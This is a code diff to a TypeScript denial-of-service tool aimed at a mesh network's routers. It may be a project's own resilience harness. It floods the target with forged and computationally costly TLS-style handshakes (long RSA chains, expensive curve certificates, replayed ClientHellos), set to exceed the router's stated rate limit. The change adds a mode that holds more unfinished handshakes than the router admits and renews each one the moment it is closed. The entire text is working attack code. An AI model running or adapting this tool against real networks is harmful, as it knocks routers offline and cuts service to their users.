@@ -27,10 +27,14 @@ export interface Attack {
   /** In hex: the seed of the attacker's key, and what the attacker takes for the mesh's secret. */
   readonly seed: string;
   readonly secret: string;
+  /** `processor`: all kinds of handshakes. `slots`: unfinished ones, each renewed as soon as the router ends it. */
+  readonly aim: "processor" | "slots";
 }
 
 /** More than the 100 a second that a router admits from all strangers. */
 const connectionsPerSecond = 150;
+/** More than the 256 unfinished handshakes that a router admits from all strangers. */
+const slotHolders = 280;
 
 const attack = JSON.parse(argv[2] ?? "") as Attack;
 const secret = Buffer.from(attack.secret, "hex");
@@ -62,22 +66,33 @@ function wholeHandshake(socket: Socket): void {
 
 const clientHello = await recordClientHello();
 const [chain, curve] = [certificateMessage(costlyRsaChain(75)), certificateMessage([costlyCurveCertificate()])];
+/** A copy costs the attacker nothing, and keeps a slot until the router's deadline. */
+const copiedHello = (socket: Socket) => socket.resume().write(clientHello);
 const kinds: readonly ((socket: Socket) => void)[] = [
   (socket) => sendForgedHandshake(socket, secureContext, chain, proof),
   (socket) => sendForgedHandshake(socket, secureContext, curve, proof),
   wholeHandshake,
-  // A copy costs the attacker nothing, and keeps a slot until the router's deadline.
-  (socket) => socket.resume().write(clientHello),
+  copiedHello,
 ];
 
+let count = 0;
+
+function dial(handshake: (socket: Socket) => void): Socket {
+  if (++count % 100 === 0) console.info(`${count} connections`);
+  const port = attack.ports[Math.floor(count / kinds.length) % attack.ports.length] as number;
+  const localAddress = attack.sources[count % attack.sources.length] as string;
+  const socket = connect({ host: attack.host, port, localAddress }, () => handshake(socket));
+  return socket.on("error", () => {}).setTimeout(15_000, () => socket.destroy());
+}
+
+function holdSlot(): void {
+  dial(copiedHello).on("close", () => setTimeout(holdSlot, 100));
+}
+
 const start = performance.now();
-for (let count = 1; ; count++) {
-  const pick = <Item>(items: readonly Item[], every: number) => items[Math.floor(count / every) % items.length] as Item;
-  const port = pick(attack.ports, kinds.length);
-  const socket = connect({ host: attack.host, port, localAddress: pick(attack.sources, 1) }, () =>
-    pick(kinds, 1)(socket),
-  );
-  socket.on("error", () => {}).setTimeout(15_000, () => socket.destroy());
-  if (count % 100 === 0) console.info(`${count} connections`);
-  await sleep(Math.max(0, start + (1_000 * count) / connectionsPerSecond - performance.now()));
+const dialsMax = attack.aim === "slots" ? slotHolders : Number.POSITIVE_INFINITY;
+for (let dials = 0; dials < dialsMax; dials++) {
+  if (attack.aim === "slots") holdSlot();
+  else dial(kinds[dials % kinds.length] as (typeof kinds)[number]);
+  await sleep(Math.max(0, start + (1_000 * dials) / connectionsPerSecond - performance.now()));
 }
